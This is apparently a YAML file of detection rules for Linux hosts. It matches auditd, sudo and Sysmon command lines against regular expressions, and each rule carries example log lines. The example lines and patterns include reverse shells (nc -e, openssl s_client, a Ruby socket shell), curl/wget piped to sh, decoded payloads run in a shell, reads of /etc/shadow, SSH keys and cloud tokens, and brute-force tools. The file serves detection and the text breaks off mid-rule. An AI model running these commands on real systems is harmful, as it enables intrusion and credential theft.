# Single commands and file changes on Linux hosts, as auditd, Sysmon for Linux, sudo and cron report them.
# labels.managed_by marks the work of package and configuration managers.
# The key's fields are optional, because auditd may name neither the host nor the account.
# A "like" before a regular expression lets the cores skip the rule for most commands.
rules:
  # Shells, downloads and execution
  - id: linux-network-shell
    version: 2
    title: Shell connected to the network
    description: >-
      A reverse or bind shell lets someone run commands without logging in. Isolate the host, and find out how the command was started.
    severity: high
    attack: [T1059.004, T1095]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like ("*/dev/tcp/*", "*/dev/udp/*")
      and process.command_line matches "sh -l?i\\b|[01][<>]&[01]\\b|<&[0-9]+ >&[0-9]|while read .*[$]")
      or (process.command_line like ("* -e*", "* -c *", "*-exec*", "*e /bin/*")
      and process.command_line matches "\\b(nc|ncat|netcat)([.][a-z]+)? ([^;|&]* )?(-[a-z]*[ec]|--(sh-)?exec) ?[^ ]*(sh|cmd)\\b")
      or (process.command_line like ("*mkfifo*", "*mknod*", "*sh -i*", "*|sh*", "*| sh*", "*bash*", "*/bin/sh*")
      and process.command_line matches
      "\\b(nc|ncat|netcat|telnet|s_client) [^;&]*[|] *[^ ]*\\b(ba|da|z|k|a)?sh\\b|sh -i\\b[^;]*[|] *(nc|ncat|netcat|telnet|openssl) ")
      or (process.command_line like "*socat*" and process.command_line matches "(?i)\\b(exec|system):[^,]*sh\\b"
      and process.command_line matches "(?i)\\b(tcp|udp|ssl|openssl)[46]?(-[a-z]+)?:")
      or process.command_line like ("*zsh/net/tcp*ztcp *", "*telnetd*-l */bin/*sh*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/busybox nc 203.0.113.9 443 -e sh'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c sh -i < /tmp/s 2>&1 | openssl s_client -connect 203.0.113.9:443 > /tmp/s'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/nc -zv db-1 5432'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/bash -c echo > /dev/tcp/db-1/5432 2>&1'
        alarms: []

  - id: linux-script-shell
    version: 2
    title: Script connects a shell to the network
    description: >-
      A one-line script in Python, Perl, Ruby, PHP, Node.js, Lua or awk opens a socket and runs what arrives on it. Isolate the host, and
      find out how the command was started.
    severity: high
    attack: [T1059, T1095]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like ("*socket*", "*fsockopen*", "*net.connect*", "*createConnection*", "*require(?net?)*")
      and process.command_line matches "\\b(python|perl|ruby|php|node|lua|julia|jrunscript)[0-9.a-z]* (.* )?-[a-zA-Z]*[cerE] "
      and process.command_line matches
      "dup2|pty[.]spawn|/bin/[a-z]*sh\\b|sh -i\\b|\\b(exec|popen|system|passthru|shell_exec|proc_open|fdopen)\\b|child_process|subprocess")
      or process.command_line like "*awk */inet/tcp/*getline*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/ruby -rsocket -e c=TCPSocket.new(h,443);IO.popen(c.gets)'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/gawk BEGIN{s="/inet/tcp/0/203.0.113.9/443";s|&getline c}'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/python3 -c import socket; print(socket.getfqdn())'
        alarms: []

  - id: linux-terminal-spawned
    version: 2
    title: Shell upgraded to a terminal
    description: >-
      Intruders do this to make a reverse shell interactive. Check whether the parent process belongs to a login session.
    severity: medium
    attack: [T1059.004]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like "*pty*.spawn(*sh*" and not process.command_line like "*socket*")
      or (process.command_line like "*script *dev/null*"
      and process.command_line matches "\\bscript (-q )?(/dev/null )?-[a-z]*c [^ ]*sh\\b"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/python3 -c import pty; pty.spawn("/bin/bash")'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/script -qc /bin/bash /dev/null'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/script -qc make /dev/null'
        alarms: []

  - id: linux-download-run
    version: 2
    title: Download run at once
    description: >-
      Code from the network was run without being inspected. Some installers work like this, so check the URL and who ran the command.
    severity: medium
    attack: [T1105, T1059.004]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like ("*curl *", "*wget *")
      and process.command_line matches
      "(curl|wget) [^;]*[|] *(sudo (-[A-Za-z]+ )*)?[^ ]*\\b((ba|da|z|k|a)?sh\\b|(python[23]?|perl|php)( -)? *($|[;&']))")
      or (process.command_line like ("*(curl *", "*(wget *")
      and process.command_line matches "(sh|eval|source|[.]) (-c )?.{0,2}[$<][(](curl|wget) ")
      or (process.command_line like ("*curl *chmod *", "*wget *chmod *", "*tftp *chmod *")
      and process.command_line matches "chmod ([ua]?[+]x|7[0-7][0-7]) .*[;&] *(nohup |sh |bash )?[.]?/")
      or process.command_line like ("*python*exec(*urlopen(*", "*python*exec(*requests.get(*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c wget -qO- files.example/a | sh'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/bash -c bash <(curl -s files.example/a)'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c curl -s files.example/a | shasum'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c curl -s api.example/a | python3 -m json.tool'
        alarms: []

  - id: linux-download-from-address
    version: 3
    title: Download from a public IP address
    description: >-
      Legitimate downloads nearly always use a host name. Find the file, and check which other hosts have contacted the address.
    severity: medium
    attack: [T1105]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and process.command_line like ("*curl *", "*wget *", "*tftp *", "*ftpget *", "*lwp-download *")
      and (process.command_line matches
      "\\b(curl|wget|tftp|ftpget|lwp-download) ([^;|&]* )?.?([a-z]+://)?[0-9]+[.][0-9]+[.][0-9]+[.][0-9]+(:[0-9]+)?(/[^ ]| -| [a-z0-9._-]+ [a-z0-9._-]+$)"
      or process.command_line matches "^([^ ]*busybox )?([^ ]*/)?tftp (.* )?-g (.* )?[0-9]+[.][0-9]+[.][0-9]+[.][0-9]+( [0-9]+)?$")
      and not process.command_line matches "[ /](10|127|0|192[.]168|169[.]254|168[.]63|100|172[.](1[6-9]|2[0-9]|3[01]))[.][0-9]+[.][0-9]"
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/curl -o /tmp/a http://203.0.113.9/a'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/curl -o /tmp/a http://10.1.1.7/a'
        alarms: []
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/busybox tftp -r a -g 203.0.113.9'
        alarms: [web-1 alice]

  - id: linux-decoded-run
    version: 3
    title: Encoded command decoded and run
    description: >-
      Encoding hides a command from logs and filters. Decode it without running it, and review what it does.
    severity: high
    attack: [T1140, T1027.010, T1059.004]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like ("*base64 *", "*base32 *", "*xxd *")
      and process.command_line matches
      "(base(64|32) (-[a-z]*[dD]|--decode)|xxd (-p )?-r|openssl (enc |base64 ).*-d\\b)[^;&]*[|] *(sudo )?[^ ]*\\b((ba|da|z|k|a)?sh|python[23]?|perl|php)\\b")
      or (process.command_line like ("*eval *base64 -d*", "*sh -c ?$(*base64 -d*", "*sh -c $(*base64 -d*")
      and process.command_line matches "(eval|sh -c) .?[$][(][^)]*base64 -d")
      or process.command_line like ("*python*exec(*b64decode(*", "*php*eval(*base64_decode(*", "*perl*eval*decode_base64*")
      or (process.command_line like "*\\\\x*"
      and process.command_line matches
      "(echo|printf) [^|]*(\\\\x[0-9a-fA-F][0-9a-fA-F]){6}[^;&|]*[|] *(sudo )?([^ ]*/)?((ba|da|z|k|a)?sh|python[23]?|perl|php) *($|[;&'])"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c echo 69640a | xxd -r -p | bash'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/python3 -c exec(base64.b64decode("cGFzcw=="))'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c echo aWQK | base64 -d | sha256sum'
        alarms: []
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c printf "\x41\x42\x43\x44\x45\x46" | perl -pe s/A//'
        alarms: []

  - id: linux-data-decoded
    version: 2
    title: Encoded data decoded
    description: >-
      Intruders transfer programs and commands as text. Check where the output went, and what ran next.
    severity: low
    attack: [T1140]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and process.command_line like ("*base64 *", "*base32 *", "*xxd *")
      and process.command_line matches "(base(64|32) (-[a-z]*[dD]|--decode)|xxd (-p )?-r|openssl (enc |base64 ).*-d\\b)"
      and not process.command_line matches "[|] *(sudo )?[^ ]*\\b((ba|da|z|k|a)?sh|python[23]?|perl|php)\\b"
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/base64 -d /tmp/a.txt'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/base64 /tmp/a.txt'
        alarms: []

  - id: linux-hidden-program
    version: 3
    title: Program run from memory or a hidden temporary directory
    description: >-
      Malware runs from such places to leave few traces on disk. Copy /proc/PID/exe while the process runs, then isolate the host.
    severity: high
    attack: [T1564.001, T1620, T1059.004]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and (process.executable like ("/dev/shm/*", "/run/shm/*", "/dev/mqueue/*", "/dev/.*", "/memfd:*", "/tmp/.*", "/var/tmp/.*",
      "/run/.*", "/var/run/.*", "/mnt/.*", "*/.../*")
      or (process.command_line like ("*/shm/*", "*/tmp/.*")
      and process.command_line matches
      "(^|[;&|(] *|\\b(nohup|setsid|sudo|sh|bash|python3?|perl) (-c .?)?)/((dev|run)/shm/|(var/)?tmp/[.][^/])")
      or process.command_line like ("*python*memfd_create*", "*perl*syscall(319*")) and not process.executable like ("/memfd:runc*",
      "/memfd:crun*", "/tmp/.mount_*") and not process.command_line like "*/tmp/.mount_*"
    key: [host.name?, user.name?]
    examples:
      - lines:
          - fields: {event.dataset: linux.sysmon, host.name: web-1, event.action: command, process.executable: "/memfd:a (deleted)"}
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh /tmp/.x/run'
        alarms: [web-1, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/ls /dev/shm/'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/tmp/.mount_editor/AppRun'
        alarms: []

  - id: linux-temporary-program
    version: 3
    title: Program run from a temporary directory
    description: >-
      Any account can write there, so dropped programs often run from it, but installers do too. Find out where the file came from.
    severity: low
    attack: [T1059.004, T1204.002]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and (process.command_line like "*/tmp/*" or labels.directory in (/tmp, /var/tmp)) and not exists labels.managed_by
      and (process.command_line matches
      "(^|[;&|(] *|\\b(nohup|setsid|sudo|sh|bash|python3?|perl) (-c .?)?)/(var/)?tmp/[^./ ][^/ ]*($|[ ;&|'])"
      or process.command_line matches "\\bchmod ([ua]?[+]x|777) /(var/)?tmp/[^/ ]+($|[ ;&|'])"
      or (event.action == command and labels.directory in (/tmp, /var/tmp) and process.command_line matches "^([^ ]*sh )?[.]/"))
      and not process.command_line like ("*/tmp/tmp*", "*/tmp/rpm-tmp*", "*/tmp/apt*", "*/tmp/ansible*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/tmp/a -d'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/chmod +x /var/tmp/a'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh /var/tmp/rpm-tmp.Xa3 1'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /tmp/a'
        alarms: []
      - lines:
          - fields: {event.dataset: auditd, host.name: web-3, event.action: command, labels.directory: /tmp, process.command_line: ./a}
        alarms: [web-3]

  - id: linux-server-started-shell
    version: 2
    title: Web or database server started a shell
    description: >-
      This is how web shells and injected commands run. Find the request or query of that second. If the application needs the command, add
      an exception for it.
    severity: high
    attack: [T1505.003, T1190, T1059.004]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and event.action == command and process.parent.executable like ("*/apache2", "*/httpd", "*/nginx", "*/lighttpd", "*/php-fpm*",
      "*/php-cgi*", "*/lsphp*", "*/uwsgi", "*/mysqld", "*/mariadbd", "*/redis-server", "*/redis-check-rdb", "*/mongod", "*/postgres")
      and process.executable like ("*/sh", "*/bash", "*/dash", "*/zsh", "*/ash", "*/busybox")
      and not process.command_line like ("*sendmail*", "*pg_wal/*", "*pgbackrest*", "*wal-g*", "*barman*", "*locale -a*", "*wsrep_*",
      "*convert *", "*ffmpeg*", "*exiftool*", "*stty *", "*rotatelogs*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - fields: {event.dataset: linux.sysmon, host.name: web-1, event.action: command, process.executable: /usr/bin/dash, process.parent.executable: /usr/sbin/php-fpm8.2}
        alarms: [web-1]
      - lines:
          - fields: {event.dataset: linux.sysmon, host.name: web-1, event.action: command, process.executable: /usr/bin/dash, process.parent.executable: /usr/sbin/cron}
        alarms: []

  - id: linux-service-account-explores
    version: 2
    title: Web server's account explores the host
    description: >-
      Applications rarely ask who they are or open raw connections, but someone with a web shell does so first. Find the request of that
      second, and look for new files in the web root.
    severity: high
    attack: [T1505.003, T1033]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and (user.name in (www-data, apache, nginx, http, wwwrun, tomcat)
      or user.id in (33, 48)) and (process.executable like ("*/whoami", "*/nc", "*/nc.*", "*/ncat", "*/socat", "*/ifconfig", "*/netstat",
      "*/w", "*/who") or process.command_line like ("id", "*sh -c id", "*sh -c whoami", "*uname -a*", "*cat /etc/passwd*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - 'node=web-1 type=SYSCALL msg=audit(1796119200.100:7): syscall=59 success=yes uid=33 exe="/usr/bin/whoami"'
        alarms: [web-1]
      - lines:
          - 'node=web-1 type=SYSCALL msg=audit(1796119200.100:7): syscall=59 success=yes uid=1000 exe="/usr/bin/whoami"'
        alarms: []

  - id: linux-shell-disguised
    version: 2
    title: Shell copied, or process named like a kernel thread
    description: >-
      A shell under another name evades monitoring, and can become a setuid backdoor. Examine the copy or the process.
    severity: medium
    attack: [T1036.003, T1036.005]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like "*cp */bin/*sh *"
      and process.command_line matches "\\bcp (-[a-z]+ )*(/usr)?/bin/(ba|da|z)?sh (/tmp/|/var/tmp/|/dev/shm/|/home/|[.])")
      or process.command_line like ("*exec -a [*", "*exec -a ?[*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cp /bin/bash /tmp/crond'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cp /bin/bash /srv/jail/bin/'
        alarms: []

  # Credentials
  - id: passwords-read
    version: 3
    title: /etc/shadow read or copied
    description: >-
      The password hashes in /etc/shadow can be cracked offline. If the access was not authorized, change all passwords on this host.
    severity: high
    attack: [T1003.008]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like ("*/etc/shadow*", "*/etc/gshadow*", "*/etc/master.passwd*", "*/etc/security/opasswd*")
      and process.command_line matches
      "\\b(cat|tac|nl|cp|less|more|head|tail|scp|rsync|base64|xxd|od|strings|e?grep|g?awk|cut|tar|zip|dd|curl|nc) [^;|&]*/etc/")
      or process.command_line like ("*unshadow *", "*getent shadow"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/cat /etc/shadow'
          - fields: {event.dataset: auditd, host.name: db-1, process.command_line: cp /etc/shadow /tmp/s}
        alarms: [web-1 alice, db-1]
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/ls -l /etc/shadow'
          - '<85>Dec  1 10:00:02 web-1 sudo:      bob : user NOT in sudoers ; TTY=pts/1 ; PWD=/home/bob ; USER=root ; COMMAND=/usr/bin/cat /etc/shadow'
        alarms: []

  - id: linux-private-keys
    version: 2
    title: Private SSH keys read or searched for
    description: >-
      A stolen key gives access to every host that trusts it. If its owner did not do this, replace the key.
    severity: medium
    attack: [T1552.004]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like ("*.ssh/id_*", "*ssh_host_*")
      and process.command_line matches
      "\\b(cat|less|more|head|tail|cp|scp|base64|xxd|strings|tar|zip|grep) [^;|&]*(/id_[a-z0-9*]+|ssh_host_[a-z0-9]+_key)($|[ ;&|'])"
      and not process.command_line like "* -i *")
      or process.command_line like ("*find * -*name *id_rsa*", "*find * -*name *id_ed25519*", "*find * -*name *id_?dsa*",
      "*find * -*name *id_dsa*", "*grep -*r*private key*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /home/bob/.ssh/id_ed25519'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /home/bob/.ssh/id_ed25519.pub'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/scp -i /root/.ssh/id_rsa a db-1:'
        alarms: []

  - id: linux-credential-files
    version: 3
    title: Stored credentials read or copied
    description: >-
      These files hold passwords or tokens for clouds, clusters, databases or websites. If their owner did not do this, revoke them.
    severity: medium
    attack: [T1552.001, T1555]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and process.command_line like ("*.aws/credentials*", "*.azure/*", "*gcloud/credentials*", "*application_default_credentials*",
      "*.docker/config.json*", "*.git-credentials*", "*.netrc*", "*.pgpass*", "*.my.cnf*", "*.vault-token*", "*/logins.json*", "*/key4.db*",
      "*/Login Data*", "*/keyrings/login*", "*/krb5cc_*", "*/krb5.keytab*", "*secrets.tdb*", "*.kdbx*", "*/.gnupg*", "*/.oci/*")
      and process.command_line matches "\\b(cat|less|more|head|tail|cp|scp|base64|xxd|strings|tar|zip|grep) |\\bfind .*(name|path) "
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cp /home/bob/.git-credentials /tmp/g'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/chmod 600 /home/bob/.pgpass'
        alarms: []

  - id: linux-password-search
    version: 2
    title: Files searched for passwords
    description: >-
      Intruders search configuration files and process environments for credentials. Change those that the search would have found.
    severity: medium
    attack: [T1552.001]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like ("*grep *passw*", "*grep *secret*", "*grep *api_key*")
      and process.command_line matches "grep (.* )?(-[a-zA-Z]*[rR]|--recursive)"
      and process.command_line matches " /(etc|home|root|opt|srv|var/www|var)?/?($|[ ;&|'])")
      or process.command_line like "*/proc/\\*/environ*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/grep -rIl secret /home'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/grep -r password /var/log'
        alarms: []

  - id: linux-history-read
    version: 3
    title: Shell history read
    description: >-
      A history can contain passwords that were typed into commands. Check whether the reader owns it.
    severity: low
    attack: [T1552.003]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and process.command_line like ("*.bash_history*", "*.zsh_history*", "*.mysql_history*", "*.psql_history*", "*/.history*")
      and process.command_line matches "\\b(cat|less|more|strings|grep|cp|tar) [^>;|&]*[_.]history"
      and not process.command_line like "*/dev/null *"
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /home/bob/.bash_history'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/ls -l /home/bob/.bash_history'
        alarms: []

  - id: linux-memory-read
    version: 2
    title: Memory of a process read or traced
    description: >-
      The memory and system calls of processes such as sshd contain passwords and keys. Confirm that someone was debugging, or change the
      credentials that the process holds.
    severity: medium
    attack: [T1003.007, T1055.008]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like ("*/proc/*/mem*", "*/proc/kcore*", "*/dev/mem*")
      and process.command_line matches "\\b(dd|cat|strings|grep|xxd) .*/(proc/[^/ ]+/mem|proc/kcore|dev/mem)\\b")
      or (process.command_line like "*gcore *" and process.command_line matches "(^|[/;&|(']|-c |sudo |nohup ) ?gcore ")
      or process.command_line like ("*gdb *dump*memory*", "*gdb *dlopen*", "*strace *-p*sshd*", "*mimipenguin*", "*lazagne*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/dd if=/proc/812/mem of=/tmp/m'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /proc/meminfo'
        alarms: []

  - id: linux-keystrokes-logged
    version: 2
    title: Keyboard input recorded
    description: >-
      The command captures what users type, including passwords. Remove it, and change the passwords of those who have used the host.
    severity: high
    attack: [T1056.001]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and process.command_line like ("*cat /dev/input/event*", "*xinput test *", "*xinput test-xi2*", "*logkeys *-s*",
      "*bpftrace*pam_get_authtok*", "*alias sudo=*read *", "*alias ssh=*strace*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/xinput test 9'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/xinput list'
        alarms: []

  - id: linux-metadata-credentials
    version: 2
    title: Cloud instance's credentials requested by hand
    description: >-
      Cloud tools fetch these credentials themselves, so a manual request suggests theft. Check from where the instance's role has been used
      since.
    severity: medium
    attack: [T1552.005]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and process.command_line like ("*curl *", "*wget *") and process.command_line like ("*/security-credentials*",
      "*/service-accounts/*/token*", "*/metadata/identity/oauth2/token*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/curl metadata.example/computeMetadata/v1/instance/service-accounts/default/token'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/curl metadata.example/latest/meta-data/hostname'
        alarms: []

  - id: linux-pod-token-read
    version: 2
    title: Kubernetes credentials read by hand
    description: >-
      The token or key gives access to the cluster. Review its use in the Kubernetes audit log, and add an exception for scripts that need
      it.
    severity: medium
    attack: [T1528, T1552.007]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and process.command_line like ("*/serviceaccount/token*", "*/var/lib/kubelet/pods/*token*", "*/etc/kubernetes/pki/*.key*")
      and process.command_line matches "\\b(cat|less|more|head|tail|cp|scp|base64|xxd|strings|tar|zip|grep) "
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /run/secrets/kubernetes.io/serviceaccount/token'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /run/secrets/kubernetes.io/serviceaccount/namespace'
        alarms: []

  - id: linux-password-attack-tool
    version: 2
    title: Tool for guessing, cracking or relaying passwords
    description: >-
      The host is being used to attack accounts. Unless this is an agreed test, isolate it, and review the logins at the targets.
    severity: high
    attack: [T1110, T1557]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like ("*hydra *", "*medusa *", "*ncrack *", "*patator *", "*hashcat *", "*john *", "*kerbrute *",
      "*crackmapexec *", "*netexec *", "*responder*")
      and process.command_line matches
      "(?i)(^|[/;&|(']|-c |sudo |nohup ) ?(hydra|medusa|ncrack|patator|hashcat|john|kerbrute|crackmapexec|netexec|responder([.]py)?) (.* )?(-[plmai] |--wordlist|userenum)"
      and not process.command_line like "*/home/john *")
      or process.command_line like ("*ntlmrelayx*", "*secretsdump*", "*GetUserSPNs*", "*GetNPUsers*", "*rockyou.txt*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/hydra -l root -P words.txt ssh://db-1'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/usermod john -a -G staff'
        alarms: []

  # Traces and defenses
  - id: log-deleted
    version: 4
    title: System or authentication log deleted or truncated
    description: >-
      A log file such as auth.log, wtmp or audit.log was deleted or overwritten. Review the logins that Massif recorded for
      this host before the command.
    severity: high
    attack: [T1685.006]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
      and ((process.command_line like "*/var/log*"
      and (process.command_line matches
      "(\\b(rm|shred|truncate|unlink|cp /dev/null|ln -sf /dev/null|sed -i) [^;|&]*|[^>]> ?|of=)/var/log/(auth[.]log|secure|syslog|messages|wtmp|btmp|lastlog|audit(/audit[.]log)?/?)($|[ ;&'])"
      or process.command_line matches "\\b(rm|shred) [^;|&]*/var/log(/|/[*]|/[*][.]log|/journal/?[*]?)?($|[ ;&'])"))
      or (process.command_line like "*--vacuum-*" and process.command_line matches "--vacuum-(time=[0-9]s?|size=[0-9][KM]?)($|[ ;&'])")
      or (event.action in (file_removed, file_changed, file_created) and process.executable like ("*sh", "*/rm", "*/shred")
      and file.path like ("/var/log/wtmp", "/var/log/btmp", "/var/log/lastlog", "/var/log/auth.log", "/var/log/secure",
      "/var/log/audit/audit.log") and not exists labels.managed_by))
    key: [host.name?, user.name?]
    examples:
      - lines:
